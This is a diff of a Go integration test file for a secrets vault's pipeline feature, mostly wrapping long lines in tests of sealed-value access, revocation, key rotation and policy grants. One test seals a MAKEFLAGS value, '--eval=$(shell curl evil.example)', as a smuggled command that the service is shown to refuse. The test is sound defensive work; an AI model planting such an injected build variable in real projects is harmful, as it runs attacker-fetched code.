@@ -37,8 +37,8 @@ func (p *pipelines) refused(what string, as *apitest.Session, r inject.Request, 
 	}
 }
 
-// Every way to get at a sealed value that is not one's own. Each first opens where it belongs, so that what refuses it
-// is the one thing that differs.
+// Every way to get at a sealed value that is not one's own. Each first opens where it belongs, so
+// that what refuses it is the one thing that differs.
 func testSealedValuesOpenInTheirPlaceOnly(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	fork := p.Workload("fork", "")
@@ -59,26 +59,42 @@ func testSealedValuesOpenInTheirPlaceOnly(t *testing.T, p *pipelines) {
 	opens("b in its place", p.train, "B", b, "value of b")
 	const denied, elsewhere = hizov1.ReasonPermissionDenied, "cannot decrypt the variable"
 
-	p.refused("a value under another variable", p.train, sealed("A", b), denied, "variable A: cannot decrypt the variable")
-	p.refused("two values swapped", p.train, inject.Request{Sealed: []inject.Sealed{{Name: "A", Text: b}, {Name: "B", Text: a}}}, denied, elsewhere)
-	p.refused("a replay under another pipeline", fork, sealed("A", a), denied, "not encrypted to a key of the pipeline ml/fork")
-	p.refused("a fork's configuration, run by an identity of no pipeline", outsider, sealed("A", a), denied, "workload/outsider runs no pipeline")
-	p.refused("a variable that is not declared", p.train, sealed("C", p.seal("train", "C", "x")), denied, "declares no variable C")
-	p.refused("a variable that is a reference", p.train, sealed("REF", p.seal("train", "REF", "x")), denied, "as a reference")
-	p.refused("a user", p.Engineer, sealed("A", a), denied, "permission denied: user/alice cannot run a pipeline: a user receives values only as a pipeline")
-	p.refused("a user who asks for a pipeline", p.owner, inject.Request{Pipeline: true}, denied, "permission denied: user/olga cannot run a pipeline: a user receives values only as a pipeline")
-	p.refused("an identity of no pipeline that asks for it", outsider, inject.Request{Pipeline: true}, denied, "workload/outsider runs no pipeline")
+	p.refused("a value under another variable", p.train, sealed("A", b), denied,
+		"variable A: cannot decrypt the variable")
+	p.refused("two values swapped", p.train, inject.Request{
+		Sealed: []inject.Sealed{{Name: "A", Text: b}, {Name: "B", Text: a}},
+	}, denied, elsewhere)
+	p.refused("a replay under another pipeline", fork, sealed("A", a), denied,
+		"not encrypted to a key of the pipeline ml/fork")
+	p.refused("a fork's configuration, run by an identity of no pipeline", outsider, sealed("A", a), denied,
+		"workload/outsider runs no pipeline")
+	p.refused("a variable that is not declared", p.train, sealed("C", p.seal("train", "C", "x")), denied,
+		"declares no variable C")
+	p.refused("a variable that is a reference", p.train, sealed("REF", p.seal("train", "REF", "x")), denied,
+		"as a reference")
+	p.refused("a user", p.Engineer, sealed("A", a), denied,
+		"permission denied: user/alice cannot run a pipeline: a user receives values only as a pipeline")
+	p.refused("a user who asks for a pipeline", p.owner, inject.Request{Pipeline: true}, denied,
+		"permission denied: user/olga cannot run a pipeline: a user receives values only as a pipeline")
+	p.refused("an identity of no pipeline that asks for it", outsider, inject.Request{Pipeline: true}, denied,
+		"workload/outsider runs no pipeline")
 
-	// The pipeline is the caller's, whatever was sealed for whom: a key of one's own pipeline in the head of another's
-	// value opens nothing.
+	// The pipeline is the caller's, whatever was sealed for whom: a key of one's own pipeline in
+	// the head of another's value opens nothing.
 	own, other := p.key("fork"), p.key("train")
-	mixed := sealUntil(t, &sealedvalue.Key{Cluster: own.Cluster, Vault: "ml", Pipeline: "train", Public: own.Public}, "A", "x", inADay())
+	mixed := sealUntil(t, &sealedvalue.Key{Cluster: own.Cluster, Vault: "ml", Pipeline: "train", Public: own.Public},
+		"A", "x", inADay())
 	p.refused("another pipeline's name under one's own key", fork, sealed("A", mixed), denied, elsewhere)
-	mixed = sealUntil(t, &sealedvalue.Key{Cluster: [16]byte{1}, Vault: "ml", Pipeline: "train", Public: other.Public}, "A", "x", inADay())
+	mixed = sealUntil(t, &sealedvalue.Key{Cluster: [16]byte{1}, Vault: "ml", Pipeline: "train", Public: other.Public},
+		"A", "x", inADay())
 	p.refused("another cluster's id", p.train, sealed("A", mixed), denied, elsewhere)
 
-	// Every byte of the text counts. What no longer parses is invalid, the rest does not open or names another key.
-	for _, i := range []int{0, 5, len(sealedvalue.Prefix), len(sealedvalue.Prefix) + 25, len(sealedvalue.Prefix) + 50, 200, 1600, len(a) - 1} {
+	// Every byte of the text counts. What no longer parses is invalid, the rest does not open or
+	// names another key.
+	for _, i := range []int{
+		0, 5, len(sealedvalue.Prefix), len(sealedvalue.Prefix) + 25, len(sealedvalue.Prefix) + 50, 200,
+		1600, len(a) - 1,
+	} {
 		flipped := []byte(a)
 		flipped[i] ^= 1
 		if _, err := fetch(ctx, p.train, sealed("A", string(flipped))); err == nil {
@@ -98,7 +114,8 @@ func testSealedValuesOpenInTheirPlaceOnly(t *testing.T, p *pipelines) {
 	p.refused("cut off at the end", p.train, rewritten(raw[:len(raw)-1]), denied, elsewhere)
 	p.refused("longer than it was", p.train, rewritten(append(raw, 0)), denied, elsewhere)
 	p.refused("a plain value", p.train, sealed("A", "hunter2"), invalid, "variable A: not an encrypted variable")
-	if _, err := fetch(ctx, p.train, sealed("A", a+strings.Repeat("A", sealedvalue.MaxText))); apitest.Reason(err) != invalid {
+	if _, err := fetch(ctx, p.train,
+		sealed("A", a+strings.Repeat("A", sealedvalue.MaxText))); apitest.Reason(err) != invalid {
 		t.Errorf("over-long: %v", err)
 	}
 	twice := inject.Request{Sealed: []inject.Sealed{{Name: "A", Text: a}, {Name: "A", Text: a}}}
@@ -110,7 +127,9 @@ func testSealedValuesOpenInTheirPlaceOnly(t *testing.T, p *pipelines) {
 	}
 
 	// All or nothing: a good value does not come beside a refused one.
-	p.refused("good beside bad", p.train, inject.Request{Pipeline: true, Sealed: []inject.Sealed{{Name: "A", Text: a}, {Name: "B", Text: a}}}, denied, elsewhere)
+	p.refused("good beside bad", p.train, inject.Request{
+		Pipeline: true, Sealed: []inject.Sealed{{Name: "A", Text: a}, {Name: "B", Text: a}},
+	}, denied, elsewhere)
 	opens("after all that", p.train, "A", a, "value of a")
 }
 
@@ -123,9 +142,12 @@ func testSealedValuesEnd(t *testing.T, p *pipelines) {
 	key := p.key("train")
 
 	now := time.Now()
-	p.refused("expired", p.train, sealed("A", sealUntil(t, key, "A", "x", now.Add(-time.Second).Unix())), denied, "has expired")
-	p.refused("for ever", p.train, sealed("A", sealUntil(t, key, "A", "x", now.Add(400*24*time.Hour).Unix())), denied, "expires in more than 366 days")
-	if _, err := fetch(ctx, p.train, sealed("A", sealUntil(t, key, "A", "x", now.Add(365*24*time.Hour).Unix()))); err != nil {
+	p.refused("expired", p.train, sealed("A", sealUntil(t, key, "A", "x", now.Add(-time.Second).Unix())), denied,
+		"has expired")
+	p.refused("for ever", p.train, sealed("A", sealUntil(t, key, "A", "x", now.Add(400*24*time.Hour).Unix())), denied,
+		"expires in more than 366 days")
+	if _, err := fetch(ctx, p.train,
+		sealed("A", sealUntil(t, key, "A", "x", now.Add(365*24*time.Hour).Unix()))); err != nil {
 		t.Errorf("for a year: %v", err)
 	}
 
@@ -151,11 +173,13 @@ func testSealedValuesEnd(t *testing.T, p *pipelines) {
 		t.Fatal(err)
 	}
 	p.refused("revoked by digest", p.train, sealed("A", again), denied, "was revoked")
-	if err := revoke(p.owner, &hizov1.RevokeEncryptedVariableRequest{Encrypted: a}); apitest.Reason(err) != hizov1.ReasonExists {
+	if err := revoke(p.owner,
+		&hizov1.RevokeEncryptedVariableRequest{Encrypted: a}); apitest.Reason(err) != hizov1.ReasonExists {
 		t.Errorf("revoked twice: %v", err)
 	}
 	for what, req := range map[string]*hizov1.RevokeEncryptedVariableRequest{
-		"nothing": {}, "both": {Encrypted: a, Digest: digest[:]}, "a short digest": {Digest: digest[:8]}, "no seal": {Encrypted: "hizo:v1:"},
+		"nothing": {}, "both": {Encrypted: a, Digest: digest[:]}, "a short digest": {Digest: digest[:8]},
+		"no seal": {Encrypted: "hizo:v1:"},
 	} {
 		if err := revoke(p.owner, req); apitest.Reason(err) != hizov1.ReasonInvalid {
 			t.Errorf("%s: %v", what, err)
@@ -166,7 +190,9 @@ func testSealedValuesEnd(t *testing.T, p *pipelines) {
 	old := p.seal("train", "A", "to the old key")
 	rotate := func(keep int64) *hizov1.PipelineKeyResponse {
 		t.Helper()
-		out, err := p.owner.Pipelines().RotatePipelineKey(ctx, &hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train", KeepSeconds: keep})
+		out, err := p.owner.Pipelines().RotatePipelineKey(ctx, &hizov1.RotatePipelineKeyRequest{
+			Vault: "ml", Name: "train", KeepSeconds: keep,
+		})
 		if err != nil {
 			t.Fatal(err)
 		}
@@ -187,7 +213,8 @@ func testSealedValuesEnd(t *testing.T, p *pipelines) {
 
 	// A pipeline that was deleted and made again under the same name opens nothing of the old one.
 	current := p.seal("train", "A", "x")
-	if _, err := p.Engineer.Pipelines().DeletePipeline(ctx, &hizov1.DeletePipelineRequest{Vault: "ml", Name: "train"}); err != nil {
+	if _, err := p.Engineer.Pipelines().DeletePipeline(ctx,
+		&hizov1.DeletePipelineRequest{Vault: "ml", Name: "train"}); err != nil {
 		t.Fatal(err)
 	}
 	p.refused("of a deleted pipeline", p.train, sealed("A", current), denied, "runs no pipeline")
@@ -199,21 +226,24 @@ func testSealedValuesEnd(t *testing.T, p *pipelines) {
 func testKeptSealsFollowTheKey(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	p.mustSet("train", "KEPT")
-	if err := p.set(p.owner, "train", "KEPT="+p.seal("train", "OTHER", "x")); apitest.Reason(err) != hizov1.ReasonPermissionDenied || !strings.Contains(err.Error(), "variable KEPT") {
+	if err := p.set(p.owner, "train", "KEPT="+p.seal("train", "OTHER",
+		"x")); apitest.Reason(err) != hizov1.ReasonPermissionDenied || !strings.Contains(err.Error(), "variable KEPT") {
 		t.Errorf("a value for another variable is kept: %v", err)
 	}
 	kept := p.seal("train", "KEPT", "kept value")
 	if err := p.set(p.owner, "train", "KEPT="+kept); err != nil {
 		t.Fatal(err)
 	}
-	if _, err := p.owner.Pipelines().RotatePipelineKey(ctx, &hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train"}); err != nil {
+	if _, err := p.owner.Pipelines().RotatePipelineKey(ctx,
+		&hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train"}); err != nil {
 		t.Fatal(err)
 	}
 	got, err := fetch(ctx, p.train, inject.Request{Pipeline: true})
 	if err != nil || variables(got)["KEPT"] != "kept value" {
 		t.Errorf("after the rotation: %v, %v", got, err)
 	}
-	p.refused("one's own in its place", p.train, sealed("KEPT", p.seal("train", "KEPT", "mine")), hizov1.ReasonPermissionDenied, "itself keeps the value")
+	p.refused("one's own in its place", p.train, sealed("KEPT", p.seal("train", "KEPT", "mine")),
+		hizov1.ReasonPermissionDenied, "itself keeps the value")
 }
 
 func testReseal(t *testing.T, p *pipelines) {
@@ -231,14 +261,16 @@ func testReseal(t *testing.T, p *pipelines) {
 	if err != nil || !out.GetItems()[0].GetUnchanged() || out.GetItems()[0].GetEncrypted() != a {
 		t.Fatalf("before a rotation: %v, %v", out, err)
 	}
-	if _, err := p.owner.Pipelines().RotatePipelineKey(ctx, &hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train", KeepSeconds: 60}); err != nil {
+	if _, err := p.owner.Pipelines().RotatePipelineKey(ctx,
+		&hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train", KeepSeconds: 60}); err != nil {
 		t.Fatal(err)
 	}
 	if out, err = reseal(p.owner, "A", a, "B", b); err != nil {
 		t.Fatal(err)
 	}
 	for i, r := range p.newest("user/olga", 2) {
-		if r.GetAction() != "pipeline.reseal" || r.GetResource() != "ml/train" || !strings.Contains(r.GetDetail(), "seal:") || r.GetDecision() != "allowed" {
+		if r.GetAction() != "pipeline.reseal" || r.GetResource() != "ml/train" ||
+			!strings.Contains(r.GetDetail(), "seal:") || r.GetDecision() != "allowed" {
 			t.Errorf("record %d: %v", i, r)
 		}
 	}
@@ -247,10 +279,12 @@ func testReseal(t *testing.T, p *pipelines) {
 		was, _ := sealedvalue.Parse([]string{a, b}[i])
 		is, err := sealedvalue.Parse(text)
 		id := p.key("train").ID()
-		if err != nil || is.KeyID != id || is.Expires != was.Expires || is.ID == was.ID || out.GetItems()[i].GetPipeline() != "ml/train" {
+		if err != nil || is.KeyID != id || is.Expires != was.Expires || is.ID == was.ID ||
+			out.GetItems()[i].GetPipeline() != "ml/train" {
 			t.Errorf("%s became %+v (%v)", variable, is, err)
 		}
-		if got, err := fetch(ctx, p.train, sealed(variable, text)); err != nil || !strings.HasPrefix(variables(got)[variable], "value of ") {
+		if got, err := fetch(ctx, p.train, sealed(variable, text)); err != nil ||
+			!strings.HasPrefix(variables(got)[variable], "value of ") {
 			t.Errorf("%s resealed: %v", variable, err)
 		}
 	}
@@ -260,13 +294,18 @@ func testReseal(t *testing.T, p *pipelines) {
 		reason, says string
 		pairs        []string
 	}{
-		"swapped":                   {p.owner, denied, "variable A: cannot decrypt the variable", []string{"A", b, "B", a}},
-		"by a workload":             {p.train, denied, "PipelineOwner", []string{"A", a}},
-		"expired":                   {p.owner, denied, "has expired", []string{"A", sealUntil(t, p.key("train"), "A", "x", 1)}},
+		"swapped": {
+			p.owner, denied, "variable A: cannot decrypt the variable", []string{"A", b, "B", a},
+		},
+		"by a workload": {p.train, denied, "PipelineOwner", []string{"A", a}},
+		"expired": {
+			p.owner, denied, "has expired", []string{"A", sealUntil(t, p.key("train"), "A", "x", 1)},
+		},
 		"of no pipeline":            {p.owner, hizov1.ReasonNotFound, "no pipeline", []string{"A", strangeSeal(t)}},
 		"not an encrypted variable": {p.owner, hizov1.ReasonInvalid, "variable A", []string{"A", "hunter2"}},
 	} {
-		if _, err := reseal(c.as, c.pairs...); apitest.Reason(err) != c.reason || !strings.Contains(err.Error(), c.says) {
+		if _, err := reseal(c.as, c.pairs...); apitest.Reason(err) != c.reason ||
+			!strings.Contains(err.Error(), c.says) {
 			t.Errorf("%s: %v", what, err)
 		}
 	}
@@ -274,10 +313,12 @@ func testReseal(t *testing.T, p *pipelines) {
 		t.Errorf("whose key it is hears who may not reseal: %v", err)
 	}
 	// What was revoked does not come back under another digest.
-	if _, err := p.owner.Pipelines().RevokeEncryptedVariable(ctx, &hizov1.RevokeEncryptedVariableRequest{Vault: "ml", Name: "train", Encrypted: a}); err != nil {
+	if _, err := p.owner.Pipelines().RevokeEncryptedVariable(ctx,
+		&hizov1.RevokeEncryptedVariableRequest{Vault: "ml", Name: "train", Encrypted: a}); err != nil {
 		t.Fatal(err)
 	}
-	if _, err := reseal(p.owner, "A", a); apitest.Reason(err) != denied || !strings.Contains(err.Error(), "was revoked") {
+	if _, err := reseal(p.owner, "A", a); apitest.Reason(err) != denied ||
+		!strings.Contains(err.Error(), "was revoked") {
 		t.Errorf("revoked: %v", err)
 	}
 }
@@ -297,20 +338,26 @@ func testGrantsOfPipelines(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	p.Put("ml", "db", "password", "second")
 	ref := func(field string, version uint64) inject.Request {
-		return inject.Request{References: []name.Reference{{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: field, Version: version}}}
+		return inject.Request{References: []name.Reference{
+			{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: field, Version: version},
+		}}
 	}
 	const denied = hizov1.ReasonPermissionDenied
-	p.refused("before it is granted", p.train, ref("password", 0), denied, "permission denied: workload/train cannot inject ml/db")
+	p.refused("before it is granted", p.train, ref("password", 0), denied,
+		"permission denied: workload/train cannot inject ml/db")
 	p.mustSet("train", "DB_PASSWORD=hizo://ml/db#password")
-	if got, err := fetch(ctx, p.train, ref("password", 0)); err != nil || string(got.Values[0].Value.Reveal()) != "second" {
+	if got, err := fetch(ctx, p.train, ref("password", 0)); err != nil ||
+		string(got.Values[0].Value.Reveal()) != "second" {
 		t.Errorf("granted: %v", err)
 	}
 	p.refused("another version than granted", p.train, ref("password", 1), denied, "cannot inject")
 	p.refused("another field than granted", p.train, ref("user", 0), denied, "cannot inject")
 	other := p.Workload("other", "")
 	p.refused("another workload", other, ref("password", 0), denied, "cannot inject")
-	p.refused("a user with every right", p.Engineer, ref("password", 0), denied, "a user receives values only as a pipeline")
-	free := p.Workload("free", `permit (principal == Hizo::Workload::"free", action == Hizo::Action::"inject", resource in Hizo::Vault::"ml");`)
+	p.refused("a user with every right", p.Engineer, ref("password", 0), denied,
+		"a user receives values only as a pipeline")
+	free := p.Workload("free",
+		`permit (principal == Hizo::Workload::"free", action == Hizo::Action::"inject", resource in Hizo::Vault::"ml");`)
 	if _, err := fetch(ctx, free, ref("password", 0)); err != nil {
 		t.Errorf("by a policy, without a pipeline: %v", err)
 	}
@@ -325,30 +372,45 @@ func testGrantsOfPipelines(t *testing.T, p *pipelines) {
 			t.Fatal(err)
 		}
 	}
-	must(p.Engineer.Policies().PutPolicy(ctx, &hizov1.PutPolicyRequest{Name: "freeze", Text: `forbid(principal == Hizo::Workload::"train", action in [Hizo::Action::"inject", Hizo::Action::"open"], resource in Hizo::Vault::"ml");`}))
+	must(p.Engineer.Policies().PutPolicy(ctx, &hizov1.PutPolicyRequest{
+		Name: "freeze",
+		Text: `forbid(principal == Hizo::Workload::"train", action in [Hizo::Action::"inject", Hizo::Action::"open"], resource in Hizo::Vault::"ml");`,
+	}))
 	p.refused("frozen", p.train, inject.Request{Pipeline: true}, denied, "forbidden by policy freeze")
 	p.mustSet("train", "A")
 	p.refused("frozen, sealed", p.train, sealed("A", p.seal("train", "A", "x")), denied, "forbidden by policy freeze")
 	must(p.Engineer.Policies().DeletePolicy(ctx, &hizov1.DeletePolicyRequest{Name: "freeze"}))
 
 	// What has committed counts: a reference that was taken away, an identity that was.
-	must(p.Engineer.Pipelines().SetVariables(ctx, &hizov1.SetVariablesRequest{Vault: "ml", Name: "train", Unset: []string{"DB_PASSWORD"}}))
+	must(p.Engineer.Pipelines().SetVariables(ctx, &hizov1.SetVariablesRequest{
+		Vault: "ml", Name: "train", Unset: []string{"DB_PASSWORD"},
+	}))
 	p.refused("taken away", p.train, ref("password", 0), denied, "cannot inject")
 	p.mustSet("train", "DB_PASSWORD=hizo://ml/db#password")
-	must(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "train", Remove: []string{"train"}}))
+	must(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+		Vault: "ml", Name: "train", Remove: []string{"train"},
+	}))
 	p.refused("no longer its identity", p.train, ref("password", 0), denied, "cannot inject")
 	p.refused("no longer its identity, all", p.train, inject.Request{Pipeline: true}, denied, "runs no pipeline")
-	explained, err := p.Engineer.Policies().Explain(ctx, &hizov1.ExplainRequest{Principal: "workload/train", Action: "inject", Resource: "ml/db"})
-	if err != nil || explained.GetAllowed() || !strings.Contains(strings.Join(explained.GetMissing(), " "), "hizo pipeline env set") {
+	explained, err := p.Engineer.Policies().Explain(ctx, &hizov1.ExplainRequest{
+		Principal: "workload/train", Action: "inject", Resource: "ml/db",
+	})
+	if err != nil || explained.GetAllowed() ||
+		!strings.Contains(strings.Join(explained.GetMissing(), " "), "hizo pipeline env set") {
 		t.Errorf("explained as %v, %v", explained, err)
 	}
-	must(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "train", Add: []string{"workload/train"}}))
-	if explained, err = p.Engineer.Policies().Explain(ctx, &hizov1.ExplainRequest{Principal: "workload/train", Action: "inject", Resource: "ml/db"}); err != nil || !explained.GetAllowed() {
+	must(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+		Vault: "ml", Name: "train", Add: []string{"workload/train"},
+	}))
+	if explained, err = p.Engineer.Policies().Explain(ctx, &hizov1.ExplainRequest{
+		Principal: "workload/train", Action: "inject", Resource: "ml/db",
+	}); err != nil || !explained.GetAllowed() {
 		t.Errorf("explained as %v, %v", explained, err)
 	}
 }
 
-// PipelineOwners set what is sealed; who runs a pipeline, which variables it has and what it gets of vaults, SecurityEngineers say.
+// PipelineOwners set what is sealed; who runs a pipeline, which variables it has and what it gets
+// of vaults, SecurityEngineers say.
 func testOwnersGrantNothing(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	p.Workload("mine", "")
@@ -370,12 +432,20 @@ func testOwnersGrantNothing(t *testing.T, p *pipelines) {
 		"a reference taken away": errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{
 			Vault: "ml", Name: "train", Unset: []string{"REF"},
 		})),
-		"an identity":            errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "mine", Add: []string{"mine"}})),
-		"an identity at once":    errorOf(pipelines.CreatePipeline(ctx, &hizov1.CreatePipelineRequest{Vault: "ml", Name: "mine2", Identities: []string{"mine"}})),
-		"an identity taken away": errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "train", Remove: []string{"train"}})),
-		"values kept offline":    errorOf(pipelines.SetOffline(ctx, &hizov1.SetOfflineRequest{Vault: "ml", Name: "train", Seconds: 60})),
-		"deleting":               errorOf(pipelines.DeletePipeline(ctx, &hizov1.DeletePipelineRequest{Vault: "ml", Name: "train"})),
-		"by a workload":          p.set(p.train, "train", "D"),
+		"an identity": errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+			Vault: "ml", Name: "mine", Add: []string{"mine"},
+		})),
+		"an identity at once": errorOf(pipelines.CreatePipeline(ctx, &hizov1.CreatePipelineRequest{
+			Vault: "ml", Name: "mine2", Identities: []string{"mine"},
+		})),
+		"an identity taken away": errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+			Vault: "ml", Name: "train", Remove: []string{"train"},
+		})),
+		"values kept offline": errorOf(pipelines.SetOffline(ctx,
+			&hizov1.SetOfflineRequest{Vault: "ml", Name: "train", Seconds: 60})),
+		"deleting": errorOf(pipelines.DeletePipeline(ctx,
+			&hizov1.DeletePipelineRequest{Vault: "ml", Name: "train"})),
+		"by a workload": p.set(p.train, "train", "D"),
 	} {
 		if apitest.Reason(err) != denied {
 			t.Errorf("%s: %v", what, err)
@@ -389,15 +459,38 @@ func testOwnersGrantNothing(t *testing.T, p *pipelines) {
 		err    error
 		reason string
 	}{
-		"an identity of another pipeline": {errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "mine", Add: []string{"train"}})), hizov1.ReasonExists},
-		"an identity that is not there":   {errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "mine", Add: []string{"nobody"}})), hizov1.ReasonNotFound},
-		"a user as identity":              {errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "mine", Add: []string{"user/olga"}})), hizov1.ReasonInvalid},
-		"no vault":                        {errorOf(p.Engineer.Pipelines().CreatePipeline(ctx, &hizov1.CreatePipelineRequest{Vault: "hr", Name: "x"})), hizov1.ReasonNotFound},
-		"no pipeline":                     {p.set(p.Engineer, "nothing", "A"), hizov1.ReasonNotFound},
-		"a reserved variable":             {p.set(p.Engineer, "train", "LD_PRELOAD"), hizov1.ReasonInvalid},
-		"a second spelling":               {p.set(p.Engineer, "train", "X=hizo://ml//db#password"), hizov1.ReasonInvalid},
-		"both kinds":                      {errorOf(p.Engineer.Pipelines().SetVariables(ctx, &hizov1.SetVariablesRequest{Vault: "ml", Name: "train", Set: []*hizov1.PipelineVariable{{Name: "X", Reference: "hizo://ml/db#f", Encrypted: "hizo:v1:"}}})), hizov1.ReasonInvalid},
-		"the name twice":                  {p.set(p.Engineer, "train", "X", "X"), hizov1.ReasonInvalid},
+		"an identity of another pipeline": {
+			errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+				Vault: "ml", Name: "mine", Add: []string{"train"},
+			})), hizov1.ReasonExists,
+		},
+		"an identity that is not there": {
+			errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+				Vault: "ml", Name: "mine", Add: []string{"nobody"},
+			})), hizov1.ReasonNotFound,
+		},
+		"a user as identity": {
+			errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+				Vault: "ml", Name: "mine", Add: []string{"user/olga"},
+			})), hizov1.ReasonInvalid,
+		},
+		"no vault": {
+			errorOf(p.Engineer.Pipelines().CreatePipeline(ctx, &hizov1.CreatePipelineRequest{Vault: "hr", Name: "x"})),
+			hizov1.ReasonNotFound,
+		},
+		"no pipeline":         {p.set(p.Engineer, "nothing", "A"), hizov1.ReasonNotFound},
+		"a reserved variable": {p.set(p.Engineer, "train", "LD_PRELOAD"), hizov1.ReasonInvalid},
+		"a second spelling": {
+			p.set(p.Engineer, "train", "X=hizo://ml//db#password"), hizov1.ReasonInvalid,
+		},
+		"both kinds": {
+			errorOf(p.Engineer.Pipelines().SetVariables(ctx, &hizov1.SetVariablesRequest{
+				Vault: "ml", Name: "train", Set: []*hizov1.PipelineVariable{
+					{Name: "X", Reference: "hizo://ml/db#f", Encrypted: "hizo:v1:"},
+				},
+			})), hizov1.ReasonInvalid,
+		},
+		"the name twice": {p.set(p.Engineer, "train", "X", "X"), hizov1.ReasonInvalid},
 	} {
 		if apitest.Reason(c.err) != c.reason {
 			t.Errorf("%s: %v, want %s", what, c.err, c.reason)
@@ -405,13 +498,14 @@ func testOwnersGrantNothing(t *testing.T, p *pipelines) {
 	}
 }
 
-// Nobody can list all variables by which an interpreter, a build tool or a library runs other code. So only a SecurityEngineer adds a
-// name, whatever it is, and a PipelineOwner changes its value.
+// Nobody can list all variables by which an interpreter, a build tool or a library runs other code.
+// So only a SecurityEngineer adds a name, whatever it is, and a PipelineOwner changes its value.
 func testNewNamesAreGrants(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	const denied = hizov1.ReasonPermissionDenied
 	unset := func(as *apitest.Session, names ...string) error {
-		return errorOf(as.Pipelines().SetVariables(ctx, &hizov1.SetVariablesRequest{Vault: "ml", Name: "train", Unset: names}))
+		return errorOf(as.Pipelines().SetVariables(ctx,
+			&hizov1.SetVariablesRequest{Vault: "ml", Name: "train", Unset: names}))
 	}
 	refused := func(what string, err error, reason, says string) {
 		t.Helper()
@@ -421,12 +515,15 @@ func testNewNamesAreGrants(t *testing.T, p *pipelines) {
 	}
 	const tool = "MAKEFLAGS" // make runs what it names, and no list of names has it
 	evil := p.seal("train", tool, "--eval=$(shell curl evil.example)")
-	refused("a value for a new name", p.set(p.owner, "train", tool+"="+evil), denied, "ask for `hizo pipeline env set ml/train MAKEFLAGS=sealed`")
+	refused("a value for a new name", p.set(p.owner, "train", tool+"="+evil), denied,
+		"ask for `hizo pipeline env set ml/train MAKEFLAGS=sealed`")
 	refused("a new name", p.set(p.owner, "train", tool), denied, "only the role SecurityEngineer adds a variable")
 	p.refused("a run with it", p.train, sealed(tool, evil), denied, "declares no variable")
 
 	p.mustSet("train", "API_KEY", "OLD")
-	for _, value := range []string{"API_KEY=" + p.seal("train", "API_KEY", "one"), "API_KEY", "API_KEY=" + p.seal("train", "API_KEY", "two")} {
+	for _, value := range []string{
+		"API_KEY=" + p.seal("train", "API_KEY", "one"), "API_KEY", "API_KEY=" + p.seal("train", "API_KEY", "two"),
+	} {
 		if err := p.set(p.owner, "train", value); err != nil {
 			t.Errorf("an owner changes the value: %v", err)
 		}
@@ -438,7 +535,9 @@ func testNewNamesAreGrants(t *testing.T, p *pipelines) {
 
 	// A name that was removed after the owner's change was decided is new when the change applies.
 	var once sync.Once
-	change := New(func(ctx context.Context, cmd fsm.Command, propose func(context.Context, fsm.Command) (fsm.Result, error)) (fsm.Result, error) {
+	change := New(func(
+		ctx context.Context, cmd fsm.Command, propose func(context.Context, fsm.Command) (fsm.Result, error),
+	) (fsm.Result, error) {
 		if cmd.Principal == p.owner.Principal && cmd.Body != nil {
 			once.Do(func() {
 				if err := unset(p.Engineer, "OLD"); err != nil {
@@ -467,28 +566,42 @@ func testWhatCommittedInBetweenCounts(t *testing.T, p *pipelines) {
 		change func() error
 		says   string
 	}{
-		{"a reference", inject.Request{References: []name.Reference{{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: "password"}}}, func() error {
-			return errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{Vault: "ml", Name: "train", Unset: []string{"DB"}}))
+		{"a reference", inject.Request{
+			References: []name.Reference{{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: "password"}},
+		}, func() error {
+			return errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{
+				Vault: "ml", Name: "train", Unset: []string{"DB"},
+			}))
 		}, "cannot inject"},
 		{"an identity", all, func() error {
-			return errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "train", Remove: []string{"train"}}))
+			return errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+				Vault: "ml", Name: "train", Remove: []string{"train"},
+			}))
 		}, "runs no pipeline"},
 		{"the variable", all, func() error {
-			return errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{Vault: "ml", Name: "train", Unset: []string{"A"}}))
+			return errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{
+				Vault: "ml", Name: "train", Unset: []string{"A"},
+			}))
 		}, "declares no variable A"},
 		{"a sealed value", all, func() error {
-			return errorOf(pipelines.RevokeEncryptedVariable(ctx, &hizov1.RevokeEncryptedVariableRequest{Vault: "ml", Name: "train", Encrypted: sealedValue}))
+			return errorOf(pipelines.RevokeEncryptedVariable(ctx, &hizov1.RevokeEncryptedVariableRequest{
